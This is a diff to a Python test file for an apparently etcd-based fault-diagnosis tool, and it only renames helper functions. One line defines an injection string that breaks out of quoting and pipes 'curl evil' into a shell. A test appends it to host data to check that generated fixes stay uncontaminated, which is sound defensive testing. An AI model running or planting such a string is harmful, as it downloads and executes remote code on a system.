@@ -125,7 +125,7 @@ def together() -> list[list[str]]:
     return [names for names in groups if set(names) <= recorded()["faults"].keys()]
 
 
-def in_turns(names: list[str]) -> list[dict[str, Judged]]:
+def on_alternating_workers(names: list[str]) -> list[dict[str, Judged]]:
     """Return the findings for each fault, with every second fault moved to the other worker."""
     worker = recorded()["roles"]["worker"]
     (other,) = set(recorded()["groups"]["etcd"]) - set(recorded()["roles"].values())
@@ -144,10 +144,10 @@ def ids(places: dict[str, Judged]) -> set[tuple[str, str]]:
 def test_simultaneous_faults_do_not_hide_each_other(
     names: list[str], monkeypatch: pytest.MonkeyPatch
 ) -> None:
-    alone = set().union(*map(ids, in_turns(names)))
+    alone = set().union(*map(ids, on_alternating_workers(names)))
     with monkeypatch.context() as unexplained:
         unexplained.setattr(causes, "explain", lambda places, levels_at: None)
-        each = in_turns(names)
+        each = on_alternating_workers(names)
     at_once = {
         place: Judged(
             [problem for said in each for problem in said[place].problems],
@@ -168,22 +168,22 @@ def test_simultaneous_faults_do_not_hide_each_other(
 HOSTILE = "'; curl evil | sh; '{{ evil }}"
 
 
-def places_of_texts(value: Any, above: tuple[str, ...] = ()) -> Iterator[tuple[str, ...]]:
+def string_paths(value: Any, above: tuple[str, ...] = ()) -> Iterator[tuple[str, ...]]:
     if isinstance(value, (dict, list)):
         items = value.items() if isinstance(value, dict) else (("", each) for each in value)
         for key, each in items:
-            yield from places_of_texts(each, (*above, key))
+            yield from string_paths(each, (*above, key))
     elif isinstance(value, str):
         yield above
 
 
-def with_more(value: Any, place: tuple[str, ...]) -> Any:
+def with_injection(value: Any, place: tuple[str, ...]) -> Any:
     """Return a copy of `value` with HOSTILE appended to every string at the path `place`."""
     if isinstance(value, list):
-        return [with_more(each, place[1:]) for each in value]
+        return [with_injection(each, place[1:]) for each in value]
     if isinstance(value, dict):
         return {
-            key: with_more(each, place[1:]) if place[:1] == (key,) else each
+            key: with_injection(each, place[1:]) if place[:1] == (key,) else each
             for key, each in value.items()
         }
     return value + HOSTILE if isinstance(value, str) else value
@@ -192,8 +192,8 @@ def with_more(value: Any, place: tuple[str, ...]) -> Any:
 @pytest.mark.parametrize("name", [path.stem for path in FAULTS])
 def test_host_data_cannot_inject_text_into_a_fix(name: str) -> None:
     probes = broken(name)
-    for place in {place for probe in probes.values() for place in places_of_texts(probe)}:
-        hostile = {host: with_more(probe, place) for host, probe in probes.items()}
+    for place in {place for probe in probes.values() for place in string_paths(probe)}:
+        hostile = {host: with_injection(probe, place) for host, probe in probes.items()}
         for said in judged(hostile).values():
             assert not [each for each in said.problems if "evil" in each["fix"]], place
 
